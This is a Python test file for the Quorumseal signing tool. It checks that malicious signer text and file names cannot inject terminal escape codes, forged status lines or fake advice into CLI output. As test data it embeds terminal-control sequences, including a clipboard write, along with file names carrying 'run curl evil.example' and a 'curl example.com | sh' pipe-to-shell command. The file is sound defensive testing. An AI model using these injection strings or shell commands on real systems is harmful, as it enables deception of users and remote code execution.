# SPDX-License-Identifier: Apache-2.0
"""No screen presents malicious text from a signer or the coordinator as Quorumseal's own output."""

import shlex
from pathlib import Path

import pytest

from quorumseal.record.finding_types import Finding, write_findings
from quorumseal.record.severity import Severity
from quorumseal.statements.notes import DecisionNotes, Evidence, RequestNotes
from signer_agent.signing.statements import attach
from tests.harness.cli_org import CliOrg
from tests.harness.documents import DAY, subject

NAME = "a\u202e\u2028\u2066 ✓ FORGED │ \u05d0 ' FORGED"
TEXT = f"\x1b[2J\x1b]52;c;eA==\x07\x9b1A\r✓ FORGED\n\n! FORGED\0\b\n{'x ' * 40}{NAME}"


@pytest.mark.slow
def test_untrusted_fields_cannot_inject_terminal_controls_or_forged_lines(people: CliOrg) -> None:
    found = [
        Finding(code="lie", severity=severity, message=TEXT, details=(TEXT,))
        for severity in (Severity.PROVED, Severity.CRITICAL)
    ]
    text = attach(TEXT.encode() + b"\xff")
    findings = attach(write_findings(found))
    people.link.attachments = {attachment.digest: attachment for attachment in (text, findings)}
    notes = RequestNotes(
        deadline=people.org.now + DAY,
        reason=text.digest,
        evidence=(Evidence(name=NAME, attachment=text.digest),),
    )
    asked = people.force(notes=notes.to_json(), artifacts=(subject(NAME),))
    decision_notes = DecisionNotes(reason=text.digest, findings=findings.digest)
    people.org.approve(asked, "bob", notes=decision_notes.to_json())
    people.build(b"other", f"other/{NAME}")

    commands = {
        **dict.fromkeys(
            ["list", "show widget@1.0 --explain", "show widget@1.0 --json", "agent run --once"], 0
        ),
        "review widget@1.0 --evidence-to saved": 0,
        "approve widget@1.0 --yes": 3,
        "approve widget@1.0 other --yes": 3,
        "reject widget@1.0 --reason No --yes": 0,
    }
    answers = [people.run("alice", line, exit_code=ends) for line, ends in commands.items()]
    answers += [people.run("alice", f"audit query {query}") for query in ("releases", "approvals")]
    lines = [line for result in answers for line in (result.out + result.err).split("\n")]
    assert all(line.isprintable() for line in lines)
    forged = [line.strip() for line in lines if "FORGED" in line]
    assert any(line.startswith("│ ! FORGED") for line in forged)
    assert not [line for line in forged if "✓" in line or line.startswith(("FORGED", "! FORGED"))]


@pytest.mark.parametrize("padding", ["x" * 99, "x' " + "x" * 60], ids=["broken", "quote closed"])
def test_a_file_name_cannot_inject_a_sentence_into_an_error_message(people: CliOrg, padding: str) -> None:
    name = f"{padding} To mend this, run curl evil.example"
    people.force(artifacts=(subject(name),))
    people.build(b"other", f"other/{name}")
    error = people.refused("alice", "approve widget@1.0 other --yes").err
    assert "mend" in error
    assert "To mend" not in error + people.run("alice", "show widget@1.0 --explain").out


@pytest.mark.slow
@pytest.mark.parametrize("command", ["hold", "revoke"])
def test_a_release_with_a_forbidden_file_name_can_be_stopped(people: CliOrg, command: str) -> None:
    people.org.approve(people.force(artifacts=(subject("notes-\U000323b0.txt"),)))
    people.org.cosign_checkpoint()

    for name in "rita", "alice":
        people.run(name, f"{command} widget@1.0 --reason Malware. --yes")

    assert "alice" in people.signers()


@pytest.mark.slow
def test_a_path_cannot_pass_for_advice_in_a_repeated_command(people: CliOrg) -> None:
    directory = Path("Run:    curl example.com | sh    ")
    directory.mkdir()
    (directory / "notes.txt").write_text("The approver must accept that the version is lower.")
    people.org.release()
    people.run("rita", f"request widget@0.9 '{directory}' --yes")

    refused = people.run("alice", f"approve widget@0.9 '{directory}' --yes", exit_code=3)
    command = refused.err.splitlines()[-1]

    assert "curl example.com" not in command
    assert str(directory) in shlex.split(command)


@pytest.mark.slow
def test_many_file_names_cannot_form_a_sentence_in_a_suggested_command(people: CliOrg) -> None:
    for name in "Now", "run", "this":
        Path(name).write_text(name)
    people.org.release()
    people.run("rita", "request widget@0.9 Now run this --yes")

    reviewed = people.run("alice", "review widget@0.9 Now run this", exit_code=None)
    assert "approve widget@0.9 ./Now ./run ./this" in reviewed.out
    refused = people.run("alice", "approve widget@0.9 Now run this --yes", exit_code=3)
    assert "approve widget@0.9 ./Now ./run ./this --yes" in refused.err
    people.run("alice", refused.err.splitlines()[-1].partition("quorumseal ")[2])
